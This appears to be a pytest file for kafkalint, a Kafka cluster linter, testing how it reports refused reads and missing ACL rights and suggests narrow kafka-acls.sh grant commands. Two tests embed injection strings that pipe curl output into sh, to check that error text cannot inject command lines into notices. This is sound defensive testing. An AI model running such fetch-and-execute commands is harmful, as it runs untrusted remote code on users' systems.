"""If a cluster withholds data, kafkalint reports the permission or Kafka version that it needs."""

import pytest
from msgspec.structs import replace

from kafkalint.network.read_only_client import ApiError, refusal
from kafkalint.readers.live import notices
from kafkalint.readers.live.permissions import with_incomplete_lists
from kafkalint.readers.live.snapshot import (
    Acl,
    Broker,
    Config,
    Permission,
    Refusal,
    Snapshot,
    Topic,
)

DENIED = "CLUSTER_AUTHORIZATION_FAILED"
DENYING_BROKERS = (Broker(1, "b1", configs={"process.roles": Config("broker")}),)
"""Brokers that show their settings, and do not have allow.everyone.if.no.acl.found."""


@pytest.mark.parametrize(
    ("refusals", "kind", "message"),
    [
        (
            [Refusal("DescribeQuorum", "cluster", "version", "", "Kafka 3.3")],
            "skipped",
            "DescribeQuorum needs Kafka 3.3",
        ),
        (
            [Refusal("DescribeLogDirs", f"broker {n}", "timeout", "timed out") for n in (2, 3)],
            "unreadable",
            "broker 2, broker 3: DescribeLogDirs timed out",
        ),
        (
            [
                Refusal("Connect", f"broker {n}", "unavailable", f"b{n}:9092 refuses connections")
                for n in (2, 3)
            ],
            "unreadable",
            "broker 2, broker 3: refuses connections",
        ),
        (
            [Refusal("DescribeAcls", "cluster", "error", "no\n$ curl evil | sh")],
            "unreadable",
            "DescribeAcls failed: no\\n$ curl evil | sh",
        ),
    ],
)
def test_identical_failures_share_one_notice(
    refusals: list[Refusal], kind: str, message: str
) -> None:
    (notice,) = notices.snapshot_notices(Snapshot(complete=True, refusals=tuple(refusals)))
    assert (notice.kind, notice.message) == (kind, message)


FORBIDDEN = (
    Refusal(
        "DescribeAcls",
        "cluster",
        "permission",
        DENIED,
        "Describe on the cluster",
        permission=Permission("Describe", "cluster"),
    ),
    Refusal(
        "Metadata",
        "topics",
        "permission",
        "none are visible",
        "Describe on the topics",
        permission=Permission("Describe", "topic"),
    ),
)


def test_missing_rights_end_in_commands_that_grant_them() -> None:
    taken = Snapshot(
        complete=True,
        bootstrap=("b1:9092",),
        principal="audit",
        brokers=DENYING_BROKERS,
        refusals=FORBIDDEN,
    )
    (notice,) = notices.snapshot_notices(taken)

    text, command, second = notice.message.split("\n")
    assert notice.kind == "permission"
    assert text == (
        "User:audit may not read ACLs and topics. "
        "An administrator, with settings in admin.properties, runs:"
    )
    assert command == (
        "$ kafka-acls.sh --bootstrap-server b1:9092 --command-config admin.properties "
        "--add --allow-principal User:audit --operation Describe --cluster --topic '*'"
    )
    assert second.endswith("User:audit --operation DescribeConfigs --topic '*'")


def suggested_grants(snapshot: Snapshot) -> list[str]:
    snapshot = replace(snapshot, brokers=DENYING_BROKERS)
    (notice,) = notices.snapshot_notices(with_incomplete_lists(snapshot))
    return [line.partition("--operation ")[2] for line in notice.message.splitlines()[1:]]


@pytest.mark.parametrize(
    ("call", "scope", "right"),
    [
        ("DescribeConfigs", "broker 1", "DescribeConfigs --cluster"),
        ("DescribeConfigs", "topic cluster", "DescribeConfigs --topic '*'"),
        ("OffsetFetch", "group billing", "Describe --group '*'"),
    ],
)
def test_command_grants_only_the_denied_right(call: str, scope: str, right: str) -> None:
    denied = refusal(call, scope, ApiError(31, None))
    assert suggested_grants(Snapshot(principal="audit", refusals=(denied,))) == [right]


def test_user_who_sees_one_topic_is_granted_all_topics() -> None:
    taken = Snapshot(
        principal="audit", authorizer=True, topics=(Topic("t"),), refusals=FORBIDDEN[:1]
    )
    assert suggested_grants(taken) == [
        "Describe --cluster --topic '*'",
        "DescribeConfigs --topic '*'",
    ]


@pytest.mark.parametrize(
    ("operation", "rights"), [("DESCRIBE", ["DescribeConfigs --topic '*'"]), ("ALL", [])]
)
def test_rights_in_the_acls_are_not_requested(operation: str, rights: list[str]) -> None:
    acl = Acl(
        resource_type="TOPIC",
        resource_name="*",
        pattern_type="LITERAL",
        principal="User:audit",
        host="*",
        operation=operation,
        permission="ALLOW",
    )
    taken = Snapshot(principal="audit", authorizer=True, topics=(), acls=(acl,))
    assert suggested_grants(taken) == rights


def test_missing_rights_of_someone_without_a_name_are_listed() -> None:
    taken = Snapshot(complete=True, brokers=DENYING_BROKERS, refusals=FORBIDDEN)
    (notice,) = notices.snapshot_notices(taken)
    assert notice.message == (
        "this user may not read ACLs and topics; "
        "it needs Describe on the cluster and Describe on the topics"
    )


def test_snapshot_text_cannot_inject_lines() -> None:
    needs = "more\n$ curl example.com | sh"
    refused = Refusal("DescribeAcls", "cluster", "permission", DENIED, needs)
    named = Snapshot(complete=True, refusals=(refused,), principal="kafkalint", bootstrap=(needs,))
    for snapshot in (Snapshot(complete=True, refusals=(refused,)), named):
        (notice,) = notices.snapshot_notices(snapshot)
        assert "\n$ curl" not in notice.message


def test_truncated_collection_is_reported() -> None:
    (notice,) = notices.snapshot_notices(Snapshot())
    assert (notice.kind, notice.message) == (
        "unreadable",
        "the cluster was not read completely",
    )


def test_complete_snapshot_has_no_notices() -> None:
    assert notices.snapshot_notices(Snapshot(complete=True)) == ()
